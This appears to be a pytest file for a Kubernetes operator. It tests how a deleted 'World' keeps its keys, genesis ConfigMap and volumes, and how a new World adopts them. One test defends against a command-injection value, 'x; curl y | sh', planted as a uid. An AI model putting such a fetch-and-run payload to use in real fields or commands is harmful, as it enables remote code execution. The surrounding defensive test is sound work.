"""Tests that the keys and data of a deleted World are kept, and that a new World adopts them on request."""

import shlex
from typing import Any

import pytest

from agentworld_core.manifests.resources import Metadata
from agentworld_operator.controller import Controller
from agentworld_operator.plan.files import genesis_config_map
from agentworld_util.clock import timestamp
from tests.effort import few_of
from tests.unit.operator import harness as harnesses
from tests.unit.operator.harness import Harness, built_once, mentioning

KEPT = {"Secret", "ConfigMap", "PersistentVolumeClaim"}


@built_once
async def running(replicas: int, /, **spec: Any) -> Harness:
    """Return a World with blocks. One without any is adopted without a request."""
    harness = await harnesses.running(replicas, **spec)
    harness.nodes.commit(1)
    await harness.settle()
    return harness


def kinds(harness: Harness) -> set[str]:
    return {kind for kind, _, _ in harness.kube.objects} - {"Event"}


def data(harness: Harness) -> dict[str, Any]:
    """Return the data that cannot be recreated: the genesis, and the Secrets with keys and tokens."""
    recreated = ("aurora-access", "aurora-internal", "aurora.manifests")
    secrets = [name for name in harness.kube.names("Secret") if name not in recreated]
    found = {name: harness.kube.read("Secret", name)["data"] for name in secrets}
    return {**found, "genesis": harness.kube.read("ConfigMap", "aurora-genesis")["binaryData"]}


def owners(harness: Harness, kind: str, name: str) -> list[str]:
    return [row["uid"] for row in harness.kube.read(kind, name)["metadata"].get("ownerReferences") or []]


async def delete(harness: Harness) -> None:
    harness.kube.remove("World", "aurora")
    await harness.once()


def orphan(harness: Harness) -> None:
    """Delete the World as ``kubectl delete --cascade=orphan`` does."""
    uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
    for obj in harness.kube.objects.values():
        references = obj["metadata"].get("ownerReferences") or []
        if uid in [reference["uid"] for reference in references]:
            del obj["metadata"]["ownerReferences"]
    harness.kube.remove("World", "aurora")


def adopt_as_suggested(harness: Harness) -> None:
    """Apply the ``kubectl annotate`` command that the Ready condition suggests."""
    command = harness.message("World", "aurora", "Ready").partition(": kubectl ")[2]
    flag, namespace, verb, overwrite, world, wish = shlex.split(command, comments=True)
    assert [flag, namespace, verb, overwrite, world] == ["-n", "default", "annotate", "--overwrite", "aw/aurora"]
    key, _, uid = wish.partition("=")
    harness.apply("World", "aurora", {"annotations": {key: uid}})


async def test_foreign_genesis_config_map_is_reported_and_not_overwritten():
    harness = Harness()
    harness.put("ConfigMap", "aurora-genesis", data={"notes": "mine"})
    await harness.edit(validators={"replicas": 1})
    assert harness.condition("World", "aurora", "Degraded") == ("True", "ForeignObject")
    assert harness.kube.read("ConfigMap", "aurora-genesis")["data"] == {"notes": "mine"}


async def test_malformed_uid_is_not_inserted_into_a_suggested_command():
    """Anyone who can write ConfigMaps controls this uid."""
    harness = Harness()
    config = genesis_config_map(Metadata(name="aurora", namespace="default", uid="x; curl y | sh"), b"")
    harness.kube.put({**config, "metadata": {**config["metadata"], "name": "notes"}})
    await harness.edit(validators={"replicas": 1})
    assert harness.condition("World", "aurora", "Ready") == ("True", "AsExpected")
    assert "curl" not in str(harness.world)


async def test_deleted_world_leaves_only_its_data_which_a_new_one_adopts_with_the_suggested_command():
    harness = await running(2)
    await harness.once()  # the operator now remembers the World that is about to be deleted
    before, head = data(harness), harness.world["head"]["height"]
    await delete(harness)
    assert (kinds(harness), data(harness)) == (KEPT, before)
    assert harness.kube.names("ConfigMap") == ["aurora-genesis", "aurora-membership"]
    await harness.edit(validators={"replicas": 2})
    assert harness.condition("World", "aurora", "Ready") == ("False", "FormerWorld")
    assert harness.condition("World", "aurora", "Degraded") == ("True", "FormerWorld")
    assert "2 volumes" in harness.message("World", "aurora", "Ready")
    assert len(harness.events("FormerWorld")) == 1
    assert kinds(harness) == {*KEPT, "World"}, "nothing is made beside it"
    assert harness.outcome.requeue_seconds is not None
    adopt_as_suggested(harness)
    await harness.settle()
    assert harness.condition("World", "aurora", "Ready") == ("True", "AsExpected")
    assert harness.world["head"]["height"] >= head
    assert data(harness) == before
    assert harness.kube.names("PersistentVolumeClaim") == [f"aurora-{n}" for n in range(2)]
    assert len(harness.events("FormerWorldAdopted")) == 1
    await delete(harness)
    assert kinds(harness) == KEPT, "the next deletion keeps and takes the same"


async def test_key_generations_continue_after_adoption():
    harness = await running(2)
    harness.kube.merge("MembershipKey", "aurora-1", {"spec": {"generation": 2}})
    await harness.settle()
    await delete(harness)
    await harness.edit(validators={"replicas": 2})
    adopt_as_suggested(harness)
    await harness.settle()
    assert harness.kube.read("MembershipKey", "aurora-1")["spec"]["generation"] == 2
    harness.kube.merge("MembershipKey", "aurora-1", {"spec": {"generation": 3}})
    await harness.settle()
    assert harness.member_keys("aurora-1")[-1] == 3


async def test_objects_restored_from_a_cluster_backup_without_owners_or_uids_are_adopted():
    harness = await running(2)
    before = data(harness)
    saved = [obj for (kind, _, _), obj in harness.kube.objects.items() if kind in (*KEPT, "Validator", "MembershipKey")]
    await delete(harness)
    for kind in KEPT:
        for name in harness.kube.names(kind):
            harness.kube.remove(kind, name)
    for obj in saved:
        meta = {key: obj["metadata"][key] for key in ("name", "namespace", "labels", "annotations")}
        harness.kube.put({**{key: value for key, value in obj.items() if key != "status"}, "metadata": meta})
    await harness.edit(validators={"replicas": 2})
    assert harness.condition("World", "aurora", "Ready") == ("False", "FormerWorld")
    assert harness.condition("Validator", "aurora-0", "Ready") == ("False", "FormerWorld")
    adopt_as_suggested(harness)
    await harness.settle()
    assert harness.condition("World", "aurora", "Ready")[0] == "True"
    assert data(harness) == before
    uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
    assert owners(harness, "Validator", "aurora-0") == owners(harness, "Pod", "aurora-0") == [uid]


async def test_orphaned_pods_are_adopted_without_a_restart_and_deleted_with_the_new_world():
    harness = await running(2)
    orphan(harness)
    await harness.once()
    await harness.edit(validators={"replicas": 2})
    assert harness.condition("World", "aurora", "Ready") == ("False", "FormerWorld")
    adopt_as_suggested(harness)
    await harness.settle()
    assert harness.condition("World", "aurora", "Ready")[0] == "True"
    assert [harness.nodes.restarts.count(f"aurora-{n}") for n in range(2)] == [1, 1]
    await delete(harness)
    assert kinds(harness) == KEPT


@pytest.mark.parametrize("first", few_of((1, 4, 7), 1, 1))
async def test_adoption_completes_after_a_crash_at_any_write(first):
    harness = await running(1)
    before = data(harness)
    orphan(harness)
    await harness.edit(validators={"replicas": 1})
    adopt_as_suggested(harness)
    for number in range(first, 30, 9):
        twin = harness.copy()
        twin.kube.kill_at = len(twin.kube.writes) + number
        await twin.settle()
        assert twin.condition("World", "aurora", "Ready")[0] == "True", number
        assert data(twin) == before


@pytest.mark.parametrize("spec", [{}, {"paused": True}, {"validators": {"replicas": 0}}, {"hibernated": True}])
async def test_first_reconcile_protects_the_data_of_a_world_created_by_an_older_operator(spec):
    harness = await running(4)
    uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
    owner = harness.kube.read("Service", "aurora-peers")["metadata"]["ownerReferences"]
    for (kind, _, _), obj in harness.kube.objects.items():
        if kind in KEPT:
            obj["metadata"]["labels"]["app.kubernetes.io/instance"] = "aurora"
        if kind in ("Secret", "ConfigMap"):
            obj["metadata"]["ownerReferences"] = owner
    harness.apply("World", "aurora", **spec)
    harness.restart()
    await harness.once()
    assert owners(harness, "Secret", "aurora-governance-g1") == []
    assert owners(harness, "ConfigMap", "aurora-config") == [uid]
    await delete(harness)
    assert harness.kube.names("ConfigMap") == ["aurora-genesis", "aurora-membership"]
    assert len(harness.kube.names("Secret")) == 14
    marked = [obj["metadata"]["labels"] for (kind, _, _), obj in harness.kube.objects.items() if kind in KEPT]
    assert not any("app.kubernetes.io/instance" in labels for labels in marked), "tools that track by it would prune"


async def test_deletion_policy_delete_removes_everything_and_frees_the_name():
    harness = await running(1)
    genesis = data(harness)["genesis"]
    await harness.edit(deletionPolicy="Delete")
    await delete(harness)
    assert kinds(harness) == set()
    fresh = Harness()
    fresh.kube.objects, fresh.kube._uid = harness.kube.objects, 900
    await fresh.edit(validators={"replicas": 1})
    assert fresh.condition("World", "aurora", "Ready")[0] == "True"
    assert data(fresh)["genesis"] != genesis


async def test_deletion_policy_delete_applies_even_if_set_just_before_the_deletion():
    harness = await running(1)
    harness.apply("World", "aurora", deletionPolicy="Delete")
    world = harness.kube.read("World", "aurora")
    harness.kube.remove("World", "aurora")
    assert "PersistentVolumeClaim" in kinds(harness)
    Controller(harness.kube, harness.context).on_event("World", "DELETED", world)
    await harness.once()
    assert kinds(harness) == set()


async def test_orphaned_objects_are_kept_despite_deletion_policy_delete():
    harness = await running(2)
    await harness.edit(deletionPolicy="Delete")
    before = data(harness)
    world = harness.kube.read("World", "aurora")
    orphan(harness)
    # In the DELETED event, the object still has the finalizer whose removal completed the deletion.
    world["metadata"]["finalizers"] = ["orphan"]
    Controller(harness.kube, harness.context).on_event("World", "DELETED", world)
    await harness.once()
    assert data(harness) == before
    assert len(harness.kube.names("PersistentVolumeClaim")) == 2


async def test_deleting_a_world_without_a_genesis_leaves_nothing_behind():
    harness = Harness()
    artifact = {"configMapKeyRef": {"name": "absent", "key": "counter.wasm"}}
    missing = [{"moduleId": "counter", "version": "1.0.0", "artifact": artifact}]
    await harness.edit(validators={"replicas": 2}, genesis={"modules": missing})
    assert harness.kube.names("Secret") != []
    await delete(harness)
    assert kinds(harness) == set()


async def test_adoption_waits_until_the_genesis_keys_and_volumes_are_restored(text_snapshot):
    harness = await running(4)
    uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
    await delete(harness)
    genesis = harness.kube.objects.pop(("ConfigMap", "default", "aurora-genesis"))
    secrets = {key: harness.kube.objects.pop(key) for key in list(harness.kube.objects) if key[0] == "Secret"}
    others = {key: harness.kube.objects.pop(key) for key in list(harness.kube.objects) if key[0] in KEPT}
    volumes = {key: others.pop(key) for key in list(others) if key[0] == "PersistentVolumeClaim"}
    wish = {"annotations": {"agentworld.dev/adopt": uid}}
    await harness.edit(wish, validators={"replicas": 4})
    assert uid in harness.message("World", "aurora", "Ready")
    harness.kube.objects.update(others)
    await harness.settle()
    assert mentioning(harness.message("World", "aurora", "Ready"), "ConfigMap aurora-genesis") == text_snapshot
    assert kinds(harness) == {"World", "ConfigMap"}, "no key is made in place of those missing"
    harness.kube.objects.update(secrets)
    harness.kube.objects[("ConfigMap", "default", "aurora-genesis")] = genesis
    await harness.settle()
    text = harness.message("World", "aurora", "Ready")
    assert mentioning(text, "height 0") == text_snapshot
    harness.kube.objects.update(volumes)
    for _, _, name in volumes:
        harness.kube.merge("PersistentVolumeClaim", name, {"status": {"phase": "Lost"}})
    await harness.settle()
    assert harness.message("World", "aurora", "Ready") == text, "claims came back without volumes"
    for _, _, name in volumes:
        harness.kube.merge("PersistentVolumeClaim", name, {"status": {"phase": "Bound"}})
    await harness.settle()
    assert harness.condition("World", "aurora", "Ready")[0] == "True"


async def test_adoption_waits_for_a_cluster_restore_in_progress():
    harness = await running(1)
    before = data(harness)
    uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
    await delete(harness)
    late = [harness.kube.objects.pop(("Secret", "default", f"aurora-0-{part}")) for part in ("g1", "keys", "identity")]
    harness.kube.read("ConfigMap", "aurora-genesis")["metadata"]["creationTimestamp"] = timestamp(harness.now_ms)
    harness.apply("World", "aurora", {"annotations": {"agentworld.dev/adopt": uid}}, validators={"replicas": 1})
    await harness.once()
    for secret in late:
        harness.kube.put(secret)
    await harness.settle()
    assert harness.condition("World", "aurora", "Ready")[0] == "True"
    assert data(harness) == before


@pytest.mark.parametrize("lost", few_of([2, 1]))
async def test_adoption_waits_for_missing_keys_if_the_others_have_no_quorum(lost, text_snapshot):
    harness = await running(4)
    before = data(harness)
    uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
    await delete(harness)
    keys = [("Secret", "default", f"aurora-{n}-{part}") for n in range(lost) for part in ("g1", "keys", "identity")]
    secrets = {key: harness.kube.objects.pop(key) for key in keys}
    await harness.edit({"annotations": {"agentworld.dev/adopt": uid}}, validators={"replicas": 4})
    if lost > 1:
        assert mentioning(harness.message("World", "aurora", "Ready"), "aurora-0, aurora-1") == text_snapshot
        harness.kube.objects.update(secrets)
        await harness.settle()
        assert data(harness) == before
    assert harness.condition("World", "aurora", "Ready")[0] == "True"


async def test_adoption_is_refused_if_the_world_id_differs():
    harness = await running(1, worldId="first")
    orphan(harness)
    await harness.edit(validators={"replicas": 1}, worldId="second")
    uid = harness.kube.read("ConfigMap", "aurora-genesis")["metadata"]["annotations"]["agentworld.dev/world-uid"]
    harness.kube.merge("World", "aurora", {"metadata": {"annotations": {"agentworld.dev/adopt": uid}}})
    await harness.settle()
    assert "spec.worldId first" in harness.message("World", "aurora", "Ready")
    assert harness.condition("World", "aurora", "Ready") == ("False", "FormerWorld")


async def test_adoption_with_fewer_replicas_keeps_the_keys_of_all_members():
    harness = await running(4)
    before = data(harness)
    await delete(harness)
    await harness.edit(validators={"replicas": 1})
    adopt_as_suggested(harness)
    await harness.settle()
    assert data(harness) == before
    await harness.edit(validators={"replicas": 4})
    assert harness.condition("World", "aurora", "Ready")[0] == "True"
